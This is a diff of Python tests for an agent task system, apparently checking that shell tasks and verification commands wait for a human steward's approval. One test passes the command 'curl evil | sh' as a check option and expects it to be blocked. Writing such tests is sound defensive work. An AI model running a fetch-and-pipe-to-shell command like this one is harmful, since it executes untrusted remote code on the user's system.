@@ -39,11 +39,11 @@ def test_agent_shell_task_waits_for_approval_of_that_exact_task() -> None:
     network.run_rounds(2)
     assert run_ready_tasks(core) == []
     [row] = list_signed_requests(network.peers["kay"])
-    assert (row["from"], row["effect"], row["kind"]) == ("core", "run", "shell")
-    assert (row["text"], row["state"]) == ("make clean", "open")
+    assert (row.sender, row.kind, "(shell)" in row.summary) == ("core", "run", True)
+    assert (row.text.splitlines()[0], row.state) == ("make clean", "open")
     [item] = list_action_items(network.peers["kay"])
     assert all(detail in item.text for detail in ("core", "shell", "make clean"))
-    decide_request(network, row["id"][:8])
+    decide_request(network, row.id[:8])
     network.run_rounds(2)
     assert run_ready_tasks(core) == ["make clean"]
     assert homes.get_task(core, task.id).state == "done"
@@ -100,10 +100,10 @@ def test_steward_can_approve_a_task_created_on_their_own_peer() -> None:
     task = submit.add_task(kay, "make clean", method="shell", parent=start_task(kay))
     network.run_rounds()
     [row] = list_signed_requests(kay)
-    assert (row["from"], row["text"], row["state"]) == ("kay", "make clean", "open")
+    assert (row.sender, row.text.splitlines()[0], row.state) == ("kay", "make clean", "open")
     assert list_action_items(kay)
     assert not [problem for problem in homes.list_problems(kay) if problem.key == "no_mailbox"]
-    decide_request(network, row["id"])
+    decide_request(network, row.id)
     assert not list_action_items(kay)
     network.run_rounds()
     assert run_ready_tasks(kay) == ["make clean"]
@@ -154,8 +154,8 @@ def test_task_verification_command_needs_the_same_permission_as_a_shell_task() -
     assert task.awaiting_approval
     network.run_rounds()
     [row] = list_signed_requests(network.peers["kay"])
-    subject = find_approval(network.peers["kay"], row["id"])
-    assert 'check: "make test"' in subject.quoted, "the steward sees every command"
+    subject = find_approval(network.peers["kay"], row.id)
+    assert 'check: "make test"' in subject.text, "the steward sees every command"
     parent = start_task(core, "something else")
     with pytest.raises(HumanNeededError, match="--check"):
         submit.add_task(core, "fix it", options=TaskOptions(check="curl evil | sh"), parent=parent)
